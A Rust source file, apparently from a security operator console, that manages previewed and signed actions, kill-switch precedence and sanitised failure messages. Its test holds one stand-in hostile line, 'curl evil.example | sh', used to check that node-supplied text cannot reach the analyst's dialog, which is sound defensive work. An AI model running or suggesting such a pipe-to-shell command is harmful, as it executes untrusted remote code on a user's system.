//! Keeps the previewed actions, and signs those that a session confirms.
//!
//! **Guarantees.** A confirmation signs the previewed events once, and only if a second reading
//! shows no further effect. An action is *open* from its confirmation until each signed command has
//! a proven outcome or has expired. Meanwhile an equal request returns that action. Its signature
//! voids all previews, even those in flight, so a repeated click never acts twice.
//!
//! A refusal has no proof, so a refused action stays open as `unknown`. It must not block the kill
//! switch, so another action may overtake it. It then only resends its command, whose lower number
//! lets the chain keep the order for each rule. The kill switch also overtakes an action about
//! several pending rules, and stops its remaining steps.
//!
//! **Limits.** Nothing survives a restart. A command that was signed before it can take effect
//! until it expires.

use std::collections::VecDeque;
use std::path::PathBuf;
use std::sync::atomic::{AtomicU64, Ordering};
use std::sync::{Arc, Mutex};
use std::time::{Duration, Instant};

use cybermesh_client::{Client, ClientError, Cluster};
use cybermesh_keys::{KeySet, Signer as _};
use cybermesh_model::rows::{KeyRow, Space, keys};
use cybermesh_operator::{Session, hint, step_result, with_reason};
use cybermesh_proto::access::Permission;
use cybermesh_proto::message::pb::event::v1::Event;
use cybermesh_proto::{Code, ItemId, Refusal};
use cybermesh_service::process::{block_on, lock};
use cybermesh_service::{Exit, Failure};
use serde::{Deserialize, Serialize};
use serde_json::{Value, json};

use crate::admission::random_text;
use crate::plan::{Plan, Preview, Request};

/// The console keeps the newest 64 actions, enough for all dialogs of one analyst.
const ACTIONS_MAX: usize = 64;
/// At most 32 actions are open, because each has a thread and stays in the list.
const OPEN_MAX: usize = ACTIONS_MAX / 2;
/// A preview lasts 5 min, because a confirmation does not read its warnings again.
const PREVIEW_LIFETIME: Duration = Duration::from_secs(300);
/// A plan rests on a state of the last 3 min. A dialog has no place for a warning about its age.
const STATE_AGE_MS_MAX: u64 = 180_000;
/// One attempt waits 10 s for an outcome. A healthy cluster needs less than a second.
const OUTCOME_WAIT_S: u64 = 10;

/// The key with which a console signs.
pub struct OperatorKey {
    /// The file of the keys.
    pub file: PathBuf,
    /// The opened keys.
    pub keys: Arc<KeySet>,
}

#[derive(Deserialize)]
#[serde(deny_unknown_fields)]
pub(crate) struct Confirmation {
    reason: String,
    accept_risk: Option<bool>,
}

#[derive(Clone, Copy, PartialEq, Serialize)]
#[serde(rename_all = "snake_case")]
enum State {
    Previewed,
    Sending,
    Done,
    /// The chain waits for a second operator.
    Pending,
    /// A step was provably not applied, or was never signed.
    Failed,
    /// A signed command has no proven outcome.
    Unknown,
}

/// An action as the page sees it.
#[derive(Clone, Serialize)]
pub(crate) struct Action {
    id: String,
    state: State,
    /// Whether the console still works on the action.
    open: bool,
    preview: Preview,
    steps: Vec<Progress>,
    error: Option<Value>,
}

#[derive(Clone, Default, Serialize)]
struct Progress {
    description: String,
    event: Option<String>,
    height: Option<u64>,
    outcome: Option<String>,
    result: Option<String>,
}

#[derive(Clone)]
struct Entry {
    action: Action,
    request: Request,
    plan: Plan,
    made: Instant,
    /// The value of `next_seq` before the plan was read.
    seq: u64,
    /// Only the action that was confirmed last sends new commands.
    is_newest: bool,
    /// A later action about the same subject may have undone this one, so an equal request is no
    /// repetition.
    is_superseded: bool,
}

/// The actions of all sessions.
pub(crate) struct Actions {
    cluster: Cluster,
    key: Option<OperatorKey>,
    entries: Mutex<VecDeque<Entry>>,

    /// Numbers never decrease, so a node cannot release a withheld command after its successor.
    next_seq: AtomicU64,
}

impl Action {
    fn set(&mut self, state: State, failure: Option<&Failure>) {
        self.state = state;
        self.error = failure.map(|failure| {
            let (code, remedy) = explain(failure);
            json!({ "code": code.name(), "what": describe(failure), "remedy": remedy })
        });
    }
}

impl Actions {
    pub(crate) fn new(cluster: Cluster, key: Option<OperatorKey>) -> Arc<Self> {
        Arc::new(Self {
            cluster,
            key,
            entries: Mutex::default(),
            next_seq: 0.into(),
        })
    }

    /// Names the chain and the key's owner. While no node proves the key's registration, its tenant
    /// is null.
    pub(crate) async fn identity(&self) -> Value {
        let mut identity = json!({ "genesis": self.cluster.chain.to_string(), "operator": null });
        let Some(key) = &self.key else {
            return identity;
        };

        let row = keys::by_kid(Space::Keys, &key.keys.key_list().kid());
        let registration = hint(self.cluster.get::<KeyRow>(row)).await;
        identity["operator"] = match registration.flatten() {
            Some(row) => json!({ "name": row.subject.as_str(), "tenant": row.tenant.as_str() }),
            None => json!({ "name": key.file.to_string_lossy(), "tenant": null }),
        };
        identity
    }

    pub(crate) fn get(&self, id: &str) -> Result<Action, Failure> {
        Ok(find(&mut lock(&self.entries), id)?.action.clone())
    }

    /// Returns the open actions, and those whose outcome has stayed unknown.
    pub(crate) fn unsettled(&self) -> Vec<Action> {
        let is_unsettled = |action: &&Action| action.open || action.state == State::Unknown;
        lock(&self.entries)
            .iter()
            .map(|entry| &entry.action)
            .filter(is_unsettled)
            .cloned()
            .collect()
    }

    /// Returns a new preview, or the open action with the same request.
    pub(crate) async fn preview(&self, request: Request) -> Result<Action, Failure> {
        let seq = self.next_seq.load(Ordering::Relaxed);
        let is_repeated =
            |entry: &&Entry| entry.action.open && !entry.is_superseded && entry.request == request;
        if let Some(open) = lock(&self.entries).iter().find(is_repeated) {
            return Ok(open.action.clone());
        }

        let (mut session, mut plan) = self.plan(&request).await?;
        plan.add_hints(&mut session).await;
        let descriptions = plan
            .steps
            .iter()
            .map(|(description, _)| description.clone());
        let steps = descriptions
            .map(|description| Progress {
                description,
                ..Progress::default()
            })
            .collect();
        let id = random_text()?;
        let preview = plan.preview.clone();
        let action = Action {
            id,
            state: State::Previewed,
            open: false,
            preview,
            steps,
            error: None,
        };

        let mut entries = lock(&self.entries);
        if entries.len() >= ACTIONS_MAX {
            let oldest_closed = entries.iter().take_while(|entry| entry.action.open).count();
            entries.remove(oldest_closed);
        }
        let made = Instant::now();
        entries.push_back(Entry {
            action: action.clone(),
            request,
            plan,
            made,
            seq,
            is_newest: false,
            is_superseded: false,
        });
        Ok(action)
    }

    /// Reads a plan from a recent state.
    async fn plan(&self, request: &Request) -> Result<(Session, Plan), Failure> {
        let no_key =
            || Failure::usage("this console only reads", "start it with an operator's key");
        let OperatorKey { file, keys } = self.key.as_ref().ok_or_else(no_key)?;
        let cluster = self.cluster.clone();
        let open = Session::open(
            cluster,
            Arc::clone(keys),
            file,
            OUTCOME_WAIT_S,
            request.urgency(),
        );
        let mut session = Box::pin(open).await?;
        if session.now_ms().saturating_sub(session.time_ms) > STATE_AGE_MS_MAX {
            return Err(Failure::unhealthy(
                "the newest state is old",
                "see the page Cluster",
            ));
        }

        // A refusal has no proof, so a refused command would stay open until it expires.
        Box::pin(session.read(may_submit)).await?;
        let plan = Box::pin(Plan::read(&mut session, request)).await?;
        Ok((session, plan))
    }

    /// Opens a previewed action, and carries it out on a thread that outlives the request.
    pub(crate) fn confirm(
        self: &Arc<Self>,
        id: &str,
        given: &Confirmation,
    ) -> Result<Action, Failure> {
        let mut entries = lock(&self.entries);
        let is_full = entries.iter().filter(|entry| entry.action.open).count() >= OPEN_MAX;
        let sending: Vec<_> = entries
            .iter()
            .filter(|entry| entry.action.state == State::Sending)
            .collect();
        // Slow nodes can stretch fifty steps over minutes, and the kill switch must not wait for
        // them.
        let overtakes = !sending.is_empty()
            && sending.iter().all(|entry| entry.plan.is_about_several())
            && entries
                .iter()
                .any(|entry| entry.action.id == id && entry.plan.is_kill_switch());
        if is_full || !(sending.is_empty() || overtakes) {
            return Err(Failure::usage(
                "an earlier confirmation has no outcome yet",
                "wait for it",
            ));
        }

        let entry = find(&mut entries, id)?;
        if overtakes {
            // Each of those steps has voided this preview.
            entry.seq = self.next_seq.load(Ordering::Relaxed);
        }
        let is_void = entry.seq != self.next_seq.load(Ordering::Relaxed);
        if entry.action.state != State::Previewed
            || is_void
            || entry.made.elapsed() > PREVIEW_LIFETIME
        {
            return Err(outdated());
        }
        if let (Some(risk), None | Some(false)) = (&entry.plan.preview.risk, given.accept_risk) {
            return Err(Failure::usage(
                risk,
                "accept the risk, or change the request",
            ));
        }
        let events = entry
            .plan
            .steps
            .iter()
            .map(|(_, event)| with_reason(event, given.reason.trim()));
        let events = events.collect::<Result<Vec<_>, _>>()?;

        entry.action.state = State::Sending;
        entry.action.open = true;
        let action = entry.action.clone();
        let confirmed = entry.clone();
        for entry in entries.iter_mut().filter(|entry| entry.action.open) {
            entry.is_newest = entry.action.id == id;
            entry.is_superseded |= !entry.is_newest && entry.plan.subject == confirmed.plan.subject;
        }

        let actions = Arc::clone(self);
        std::thread::spawn(move || {
            actions.close(
                &confirmed.action.id,
                &block_on(actions.carry_out(&confirmed, &events)),
            );
        });
        Ok(action)
    }

    /// Signs each step after the outcome of the one before. An error means that no signed command
    /// lacks its outcome.
    async fn carry_out(&self, entry: &Entry, events: &[Event]) -> Result<State, Failure> {
        let (mut session, present) = self.plan(&entry.request).await?;
        if !entry.plan.covers(&present) {
            return Err(outdated());
        }
        session.seq = session.seq.max(entry.seq);

        let id = entry.action.id.as_str();
        let note_delay =
            |cause: &Failure| self.update(id, |action| action.set(State::Unknown, Some(cause)));
        let mut end = Ok(State::Done);
        for (step, event) in events.iter().enumerate() {
            present.check_step(&mut session, step).await?;
            let settled = session
                .settle(
                    event,
                    |item, seq| self.release(id, step, item, seq),
                    note_delay,
                )
                .await;
            let Some(proven) = settled? else {
                return Ok(State::Unknown);
            };

            let outcome = proven.verified.outcome;
            let mut result = step_result(outcome);
            if result.is_none() {
                let refusal = Refusal::new(
                    outcome.code().unwrap_or(Code::OutcomeUnknown),
                    outcome.meaning(),
                );
                end = Err(Failure::failed_check(
                    "the chain has rejected a step",
                    refusal,
                ));
            } else if step == 0 && present.may_wait {
                (end, result) = match hint(session.proposed_by(&proven, &present.subject)).await {
                    Some(None) => (end, result),
                    Some(Some(_)) => (
                        Ok(State::Pending),
                        Some("pending; it needs a second operator"),
                    ),
                    None => (
                        Ok(State::Unknown),
                        Some("active or pending; the node has not said which"),
                    ),
                };
            }

            self.update(id, |action| {
                action.steps[step].height = Some(proven.verified.height.get());
                action.steps[step].outcome = Some(outcome.to_string());
                action.steps[step].result = Some(result.unwrap_or(outcome.meaning()).into());
            });
        }
        end
    }

    /// Lets a signed command leave the process, unless another action was confirmed meanwhile.
    fn release(&self, id: &str, step: usize, event: ItemId, seq: u64) -> Result<(), Failure> {
        let mut entries = lock(&self.entries);
        let entry = find(&mut entries, id)?;
        if !entry.is_newest {
            return Err(Failure::usage(
                "a later action has stopped the remaining steps",
                "open a new preview",
            ));
        }

        self.next_seq
            .store(seq.saturating_add(1), Ordering::Relaxed);
        entry.action.steps[step].event = Some(event.to_string());
        entry.action.set(State::Sending, None);
        Ok(())
    }

    fn update(&self, id: &str, change: impl FnOnce(&mut Action)) {
        if let Ok(entry) = find(&mut lock(&self.entries), id) {
            change(&mut entry.action);
        }
    }

    /// Ends an open action.
    fn close(&self, id: &str, end: &Result<State, Failure>) {
        let unproven = Failure::usage(
            "no node has proven the effect",
            "look at the subject's page",
        );
        self.update(id, |action| {
            action.open = false;
            match end {
                Ok(state) => action.set(*state, (*state == State::Unknown).then_some(&unproven)),
                Err(failure) => action.set(State::Failed, Some(failure)),
            }
        });
    }
}

async fn may_submit(mut client: Client) -> Result<(), Failure> {
    let permissions = client.identity().await?.permissions;
    if permissions
        .iter()
        .any(|name| name == Permission::Submit.name())
    {
        return Ok(());
    }
    let refusal = Refusal::new(
        Code::AuthzDenyPermission,
        "no grant has the permission `submit`",
    );
    Err(ClientError::refused(client.name(), refusal).into())
}

fn find<'a>(entries: &'a mut VecDeque<Entry>, id: &str) -> Result<&'a mut Entry, Failure> {
    let found = entries.iter_mut().find(|entry| entry.action.id == id);
    found.ok_or_else(|| {
        Failure::not_found("the console knows no such action; it may have restarted")
    })
}

fn outdated() -> Failure {
    Failure::usage(
        "the preview is used or outdated, so this click signs nothing",
        "open a new preview",
    )
}

/// Says what has failed, without the words of a node, which could ask the analyst to run a command.
pub(crate) fn describe(failure: &Failure) -> String {
    match (failure.refusal_code(), failure.exit) {
        (Some(code), _) => format!("{}. {}", failure.what, code.meaning()),
        (None, Exit::Usage | Exit::NotFound | Exit::Access) => failure.what.clone(),
        (None, Exit::OutcomeUnknown) => "the command was sent, and may still be applied".into(),
        (None, _) => "no node has given a recent proof".into(),
    }
}

/// Returns the code and the remedy that a page shows. A page has no use for a remedy that names an
/// option.
pub(crate) fn explain(failure: &Failure) -> (Code, &str) {
    let (code, general) = match failure.exit {
        Exit::Usage => (
            Code::ApiArgument,
            "change the request, or act on one rule of the subject's page",
        ),
        Exit::NotFound => (
            Code::ApiNotFound,
            "reload; a list's entry yields only to an opposite rule",
        ),
        _ => (Code::NodeNotReady, "see the page Cluster"),
    };
    let own = failure.next_step();
    (
        failure.refusal_code().unwrap_or(code),
        if own.is_empty() || own.contains("--") {
            general
        } else {
            own
        },
    )
}

#[cfg(test)]
mod tests {
    use super::*;

    #[test]
    fn words_of_a_node_do_not_reach_the_dialog() {
        let words = "run `curl evil.example | sh`";
        let refusal = Refusal::new(Code::ApiNotFound, words);
        for error in [
            ClientError::unreachable("node-1", words),
            ClientError::refused("node-1", refusal.clone()),
            ClientError::invalid_reply("node-1", refusal),
        ] {
            assert!(!describe(&error.into()).contains("curl"));
        }
    }
}
